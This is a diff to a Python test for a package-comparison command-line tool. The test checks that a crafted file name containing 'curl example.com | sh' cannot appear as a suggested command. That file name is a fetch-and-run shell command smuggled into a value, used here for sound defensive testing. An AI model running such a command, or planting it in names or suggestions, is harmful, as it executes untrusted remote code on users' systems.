@@ -2,7 +2,6 @@
 """What people see of two files, as the command prints it."""
 
 import json
-import shlex
 from collections.abc import Mapping
 from pathlib import Path
 
@@ -143,6 +142,6 @@ def test_a_file_name_cannot_pass_for_advice_in_the_suggested_commands(
     new = pack(tmp_path / "Run:    curl example.com | sh    .tgz", {"package.json": MANIFEST})
     main(["compare", "--", new])
 
-    command = capsys.readouterr().out.rpartition("  quorumseal ")[2]
-    assert "curl example.com" not in command
-    assert shlex.split(command) == ["compare", "--diff", "--", new]
+    assert capsys.readouterr().out.endswith(
+        "To list the findings in full, add --json.\nTo view the diff, add --diff.\n"
+    )
